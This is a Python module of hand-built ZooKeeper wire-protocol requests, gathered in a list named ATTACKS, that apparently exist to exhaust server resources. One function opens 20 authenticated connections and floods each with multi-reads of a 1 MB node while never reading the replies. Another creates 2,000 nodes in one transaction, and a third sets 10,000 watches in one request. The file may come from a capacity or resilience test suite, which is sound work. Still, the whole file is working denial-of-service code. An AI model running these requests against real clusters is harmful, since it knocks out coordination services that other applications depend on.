"""Costly requests of ZooKeeper."""

import contextlib
import socket
import struct
import time

from helpers.wire import zookeeper_answer

CREATE, GET_DATA, MULTI, MULTI_READ, AUTH, SET_WATCHES = 1, 4, 14, 22, 100, 101
END = struct.pack(">i?i", -1, True, -1)


def counted(data):
    return struct.pack(">i", len(data)) + data


def request(opcode, record):
    return counted(struct.pack(">ii", 1, opcode) + record)


def create(path, data):
    return counted(path) + counted(data) + struct.pack(">ii", 1, 31) + counted(b"world") + counted(b"anyone") + bytes(4)


def operations(opcode, records):
    return b"".join(struct.pack(">i?i", opcode, False, -1) + record for record in records) + END


def connect(target):
    connection = socket.create_connection((target.host, target.port), 60)
    credentials = bytes(4) + counted(b"digest") + counted(f"{target.user}:{target.password}".encode())
    for message in counted(struct.pack(">iqiq", 0, 0, 10_000, 0) + counted(bytes(16))), request(AUTH, credentials):
        connection.sendall(message)
        zookeeper_answer(connection)
    return connection


def call(target, message):
    with connect(target) as connection:
        connection.sendall(message)
        zookeeper_answer(connection)


def unread_results(target):
    """Each request of 2 KB reads a znode of 1 MB sixty times, and nobody reads the responses."""
    call(target, request(CREATE, create(b"/costly", bytes(1_000_000))))
    reads = request(MULTI_READ, operations(GET_DATA, [counted(b"/costly") + b"\0"] * 60))
    with contextlib.ExitStack() as stack:
        for connection in [stack.enter_context(connect(target)) for _ in range(20)]:
            with contextlib.suppress(OSError):
                connection.sendall(reads * 100)
        time.sleep(1.5)


def many_changes(target):
    """One entry of the log creates 2,000 znodes."""
    call(target, request(MULTI, operations(CREATE, [create(b"/costly/%d" % number, b"") for number in range(2_000)])))


def many_watches(target):
    """One request sets 10,000 watches."""
    paths = b"".join(counted(b"/costly/missing-%d" % number) for number in range(10_000))
    call(target, request(SET_WATCHES, struct.pack(">qii", 0, 0, 10_000) + paths + bytes(4)))


ATTACKS = [unread_results, many_changes, many_watches]
